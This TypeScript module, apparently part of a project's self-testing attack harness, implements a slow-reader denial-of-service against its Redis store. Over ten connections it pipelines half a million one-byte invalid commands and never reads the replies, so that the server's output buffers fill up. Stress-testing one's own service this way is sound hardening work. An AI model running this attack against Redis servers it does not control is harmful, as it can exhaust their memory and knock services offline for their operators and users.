import { REDIS_PORT } from '../../../src/store/client/constants.ts'
import type { AttackSockets, AttackTarget } from './sockets.ts'

const CONNECTIONS = 10

/** Pipelines one-byte invalid commands, which have the largest reply per request byte, and reads no reply. */
export function runSlowReader(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
  const [host = ''] = servers
  const invalidCommands = 'x\r\n'.repeat(500_000)
  return sockets.hold([{ host, port: REDIS_PORT }], CONNECTIONS, false, (socket) =>
    socket.write(invalidCommands),
  )
}
